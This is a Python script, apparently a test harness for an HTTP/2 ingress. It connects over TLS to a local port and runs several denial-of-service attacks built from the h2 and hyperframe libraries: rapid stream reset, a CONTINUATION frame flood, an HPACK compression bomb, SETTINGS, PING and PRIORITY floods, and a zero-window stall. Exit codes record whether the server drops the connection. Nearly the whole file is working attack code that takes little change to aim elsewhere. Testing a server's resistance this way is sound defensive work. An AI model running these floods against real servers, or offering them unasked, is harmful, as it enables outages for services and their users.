"""Attacks a port that speaks HTTP/2 over TLS, by python3-h2's own parts. Exit code 0: the server ended the connection; 3: it did not; 1: a fault.

With a time in seconds it comes back each time that it is cut off, until then; the attack "nothing" makes the same frames and sends them to nobody.
"""
import socket
import ssl
import sys
import time

from h2.config import H2Configuration
from h2.connection import H2Connection
from h2.errors import ErrorCodes
from h2.settings import SettingCodes
from hpack import Encoder
from hyperframe.frame import ContinuationFrame, HeadersFrame, PingFrame, PriorityFrame, RstStreamFrame, SettingsFrame

HOST = "api.ingress.konsul"
HEAD = [(":method", "GET"), (":scheme", "https"), (":authority", HOST), (":path", "/")]
CUT_OFF, STILL_OPEN = 0, 3


def connect(port):
    context = ssl.create_default_context()
    context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
    context.set_alpn_protocols(["h2"])
    tls = context.wrap_socket(socket.create_connection(("127.0.0.1", port), timeout=30), server_hostname=HOST)
    if tls.selected_alpn_protocol() != "h2":
        sys.exit("no HTTP/2")
    return tls


def head(encoder, stream, fields=(), flags=("END_HEADERS", "END_STREAM")):
    frame = HeadersFrame(stream, encoder.encode(HEAD + list(fields)))
    for flag in flags:
        frame.flags.add(flag)
    return frame.serialize()


def streams(count, after):
    """So many requests, each followed by something at once."""
    encoder = Encoder()
    for i in range(count):
        yield head(encoder, 2 * i + 1) + after(2 * i + 1).serialize()


def continuation_flood():
    yield head(Encoder(), 1, flags=("END_STREAM",))
    plain = Encoder()
    plain.header_table_size = 0
    for i in range(100_000):
        yield ContinuationFrame(1, plain.encode([(f"x-{i}", "y" * 100)], huffman=False)).serialize()


def hpack_bomb():
    """One large field in the table, then named again and again: a byte each."""
    encoder = Encoder()
    yield head(encoder, 1, [("x", "y" * 3800)])
    for stream in range(3, 40, 2):
        yield head(encoder, stream, [("x", "y" * 3800)] * 10_000)


def control(frame):
    for _ in range(200_000):
        yield frame


ATTACKS = {
    "rapid-reset": lambda: streams(20_000, lambda s: RstStreamFrame(s, int(ErrorCodes.CANCEL))),
    "continuation": continuation_flood,
    "hpack-bomb": hpack_bomb,
    "settings": lambda: control(SettingsFrame(0, {SettingCodes.INITIAL_WINDOW_SIZE: 65535}).serialize()),
    "ping": lambda: control(PingFrame(0, b"12345678").serialize()),
    "priority": lambda: control(PriorityFrame(1, depends_on=3, stream_weight=1).serialize()),
    "zero-window": lambda: streams(100, lambda s: PriorityFrame(s, depends_on=0)),
}


def attack(kind, port):
    tls = connect(port)
    h2 = H2Connection(H2Configuration(client_side=True))
    h2.initiate_connection()
    if kind == "zero-window":
        h2.update_settings({SettingCodes.INITIAL_WINDOW_SIZE: 0})
    tls.sendall(h2.data_to_send())
    tls.settimeout(5 if kind == "zero-window" else 60)
    try:
        batch = b""
        for frames in ATTACKS[kind]():
            batch += frames
            if len(batch) > 16_000:
                tls.sendall(batch)
                batch = b""
        tls.sendall(batch)
    except TimeoutError:
        pass  # It waits until its answers are read.
    except OSError:
        return CUT_OFF
    try:
        while tls.recv(65536):
            pass
    except TimeoutError:
        return STILL_OPEN
    except OSError:
        pass
    return CUT_OFF


def nothing():
    for kind in ("rapid-reset", "ping"):
        for _ in ATTACKS[kind]():
            pass
    return CUT_OFF


def main(kind, port, seconds=0.0):
    end = time.monotonic() + seconds
    while True:
        result = nothing() if kind == "nothing" else attack(kind, port)
        if time.monotonic() >= end:
            return result


if __name__ == "__main__":
    sys.exit(main(sys.argv[1], int(sys.argv[2]), *map(float, sys.argv[3:])))
